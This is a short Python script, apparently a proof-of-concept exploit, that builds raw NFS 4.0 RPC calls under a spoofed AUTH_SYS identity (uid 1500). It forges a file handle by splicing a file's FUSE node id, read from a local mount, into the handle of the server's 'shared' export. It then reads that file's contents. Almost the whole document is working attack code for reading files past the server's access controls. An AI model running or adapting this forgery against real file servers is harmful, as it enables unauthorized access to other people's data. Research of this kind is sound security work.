#!/usr/bin/env python3
"""Reads a file by NFS 4.0 with a forged handle, as uid 1500. It prints the contents, or the status of NFS.

usage: nfs_forge.py SERVER SHARE FILE        SHARE, which the server has as /shared, and FILE are on a mount of the whole cluster"""
import ctypes
import os
import socket
import struct
import sys

GETFH, LOOKUP, PUTFH, PUTROOTFH, READ = 10, 15, 22, 24, 25
AT_FDCWD, UID = -100, 1500


def node_id(path):
    """As the handles of FUSE have it. A hostile client guesses it."""
    handle = ctypes.create_string_buffer(struct.pack('I', 128), 136)
    if ctypes.CDLL(None).name_to_handle_at(AT_FDCWD, os.fsencode(path), handle, ctypes.byref(ctypes.c_int()), 0) != 0:
        sys.exit(f'{path} has no handle')
    return handle.raw[8:16]


def words(*numbers):
    return struct.pack(f'>{len(numbers)}I', *numbers)


def blob(data):
    return words(len(data)) + data + bytes(-len(data) % 4)


def compound(*operations):
    """The blob that ends the reply. READ has one word before it."""
    auth_sys = words(1) + blob(words(0) + blob(b'pc') + words(UID, UID, 0))
    call = words(1, 0, 2, 100003, 4, 1) + auth_sys + words(0, 0) + blob(b'') + words(0, len(operations)) + b''.join(operations)
    wire.write(words(1 << 31 | len(call)) + call)
    wire.flush()
    reply = wire.read(int.from_bytes(wire.read(4), 'big') & 0x7fffffff)
    if status := int.from_bytes(reply[24:28], 'big'):
        sys.exit(f'status {status}')
    at = 36 + 8 * len(operations) + 4 * operations[-1].startswith(words(READ))
    return reply[at + 4:at + 4 + int.from_bytes(reply[at:at + 4], 'big')]


wire = socket.create_connection((sys.argv[1], 2049), 60).makefile('rwb')
head, found, tail = compound(words(PUTROOTFH), words(LOOKUP) + blob(b'shared'), words(GETFH)).rpartition(node_id(sys.argv[2]))
if not found:
    sys.exit('the handle of the share does not have its node id')
sys.stdout.buffer.write(compound(words(PUTFH) + blob(head + node_id(sys.argv[3]) + tail), words(READ) + bytes(24) + words(4096)))
